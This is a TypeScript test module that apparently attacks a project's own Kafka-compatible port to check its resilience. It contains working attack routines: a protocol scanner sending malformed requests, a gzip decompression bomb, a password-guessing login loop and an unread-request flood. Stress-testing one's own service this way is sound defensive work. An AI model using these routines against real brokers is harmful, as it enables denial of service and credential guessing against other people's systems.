/**
 * What strangers do to the port for Kafka clients: each resolves with how often it was tried, and how often in vain.
 */
import { randomBytes } from 'node:crypto'
import { connect } from 'node:net'
import { setTimeout as delay } from 'node:timers/promises'
import { gzipSync } from 'node:zlib'
import crc32c from 'crc-32/crc32c.js'
import type { Socket } from 'node:net'
import { splitAddress } from '../../../src/node/start/listener.js'
import type { AttackOptions, AttackOutcome } from './options.js'

const METADATA = { key: 3, version: 1 }
const PRODUCE = { key: 0, version: 3 }
const HANDSHAKE = { key: 17, version: 1 }
const LOGIN = { key: 36, version: 0 }
/** where a batch has the number of its format */
const MAGIC_AT = 16
/** a scanner or an attacker waits so long for the node to close the connection */
const STAY_MS = 1_000
const ANSWER_MS = 15_000
/** between two writes of requests whose responses are never read */
const PAUSE_MS = 10
/** zeros that a record batch of a quarter of a megabyte claims to contain */
const BOMB_BYTES = 256 * 1024 * 1024
/** requests whose responses are never read, with each write */
const UNREAD_REQUESTS = 1_000

/** The part of an attack's scene that these need. */
type Scene = Pick<AttackOptions, 'kafka' | 'peers'> & { readonly goesOn: () => boolean }

/** Sends a port scan's greetings, wrong lengths, truncated requests, unknown versions, and an old message format. */
export async function scanKafka (scene: Scene): Promise<AttackOutcome> {
  const large = Buffer.alloc(14)
  large.writeInt32BE(0x40000000)
  const cutOff = request(METADATA, Buffer.alloc(1_000)).subarray(0, 500)
  const endlessList = request(METADATA, Buffer.of(0x7f, 0xff, 0xff, 0xff))
  const texts = ['GET / HTTP/1.1\r\nhost: x\r\n\r\n', 'SSH-2.0-scan\r\n', '\u0016\u0003\u0001\u0002', '\0'].map(text =>
    Buffer.from(text, 'latin1')
  )
  const unknownVersion = request({ ...METADATA, version: 99 }, Buffer.alloc(4))
  const oldFormat = request(PRODUCE, produceOf('open', batchOf(Buffer.alloc(8)).fill(0, MAGIC_AT, MAGIC_AT + 1)))
  const messages = [...texts, large, cutOff, endlessList, unknownVersion, oldFormat]

  return await eachAgain(scene, 32, async (socket, index) => {
    socket.resume().write(messages[index % (messages.length + 1)] ?? request(METADATA, randomBytes(100)))
    await closed(socket, STAY_MS)
    throw new Error('nothing came of it')
  })
}

/** Small record batches that would fill the memory, to a topic that is open to all. */
export async function bombKafka (scene: Scene): Promise<AttackOutcome> {
  const bomb = request(PRODUCE, produceOf('open', batchOf(gzipSync(Buffer.alloc(BOMB_BYTES)))))

  return await eachAgain(scene, 8, async socket => {
    const first = await answerTo(socket, bomb)
    // the size, the request's number, a list with the topic's name, and a list with a partition and its error
    if (first == null || first.readInt16BE(4 + 4 + 4 + 2 + 'open'.length + 4 + 4) !== 0) {
      throw new Error('refused')
    }
  })
}

/** Logs in as a node, with passwords that are well-formed but wrong. */
export async function guessKafka (scene: Scene): Promise<AttackOutcome> {
  const user = scene.peers[0]!.split('/').at(-1)!

  return await eachAgain(scene, 64, async socket => {
    const untilSeconds = Math.floor(Date.now() / 1000) + 3_600
    const login = Buffer.from(`\0${user}\0${untilSeconds}.${randomBytes(64).toString('base64url')}`)
    const length = Buffer.alloc(4)
    length.writeInt32BE(login.length)
    await answerTo(socket, request(HANDSHAKE, Buffer.from('\0\u0005PLAIN')))
    const first = await answerTo(socket, request(LOGIN, Buffer.concat([length, login])))
    // the error follows the size and the request's number
    if (first?.readInt16BE(4 + 4) !== 0) {
      throw new Error('refused')
    }
  })
}

/** Requests as fast as they are taken, from clients that read no response. */
export async function ignoreKafka (scene: Scene): Promise<AttackOutcome> {
  const everyTopic = request(METADATA, Buffer.from('ffffffff', 'hex'))
  const many = Buffer.concat(Array.from({ length: UNREAD_REQUESTS }, () => everyTopic))

  return await eachAgain(scene, 32, async socket => {
    socket.pause()
    while (scene.goesOn() && !socket.destroyed) {
      if (socket.writableLength < many.length) {
        socket.write(many)
      }
      await delay(PAUSE_MS)
    }
    throw new Error('nothing came of it')
  })
}

/** Connects repeatedly, to one node after the other, with the given concurrency. */
async function eachAgain (
  { kafka, goesOn }: Scene,
  atOnce: number,
  tryOnce: (socket: Socket, index: number) => Promise<void>
): Promise<AttackOutcome> {
  let tried = 0
  let refused = 0
  await Promise.all(Array.from({ length: atOnce }, async () => {
    while (goesOn()) {
      const index = tried++
      const { host, port } = splitAddress(kafka[index % kafka.length]!)
      const socket = connect(port, host)
      socket.on('error', () => {})
      try {
        await tryOnce(socket, index)
      } catch {
        refused++
      } finally {
        socket.destroy()
      }
    }
  }))

  return { tried, refused }
}

/** Returns the first bytes of the response; undefined if there is none. */
async function answerTo (socket: Socket, request: Buffer): Promise<Buffer | undefined> {
  const answer = new Promise<Buffer>(resolve => {
    socket.once('data', resolve)
  })
  socket.write(request)

  return await Promise.race([answer, closed(socket, ANSWER_MS)])
}

/** Resolves when the other side has closed the connection, or after a while. */
async function closed (socket: Socket, ms: number): Promise<undefined> {
  await new Promise<void>(resolve => {
    const timer = setTimeout(resolve, ms)
    socket.once('close', () => {
      clearTimeout(timer)
      resolve()
    })
  })
}

function request ({ key, version }: { readonly key: number, readonly version: number }, body: Uint8Array): Buffer {
  const header = Buffer.alloc(4 + 2 + 2 + 4 + 2)
  header.writeInt32BE(header.length - 4 + body.length)
  header.writeInt16BE(key, 4)
  header.writeInt16BE(version, 6)
  header.writeInt16BE(-1, 12) // no client id

  return Buffer.concat([header, body])
}

/** A request to write a batch to a topic's only partition. */
function produceOf (topic: string, batch: Uint8Array): Buffer {
  const before = Buffer.alloc(2 + 2 + 4 + 4 + 2)
  before.writeInt16BE(-1) // no transaction
  before.writeInt16BE(-1, 2) // acknowledged by all
  before.writeInt32BE(1_000, 4)
  before.writeInt32BE(1, 8)
  before.writeInt16BE(topic.length, 12)
  const after = Buffer.alloc(4 + 4 + 4)
  after.writeInt32BE(1)
  after.writeInt32BE(batch.length, 8)

  return Buffer.concat([before, Buffer.from(topic), after, batch])
}

/** A batch of one record, compressed by gzip. */
function batchOf (records: Uint8Array): Buffer {
  const header = Buffer.alloc(61)
  header.writeInt32BE(header.length - 12 + records.length, 8)
  header.writeInt8(2, 16)
  header.writeInt16BE(1, 21) // gzip
  header.fill(0xff, 43, 57) // no producer
  header.writeInt32BE(1, 57)
  const batch = Buffer.concat([header, records])
  batch.writeInt32BE(crc32c.buf(batch.subarray(21)), 17)

  return batch
}
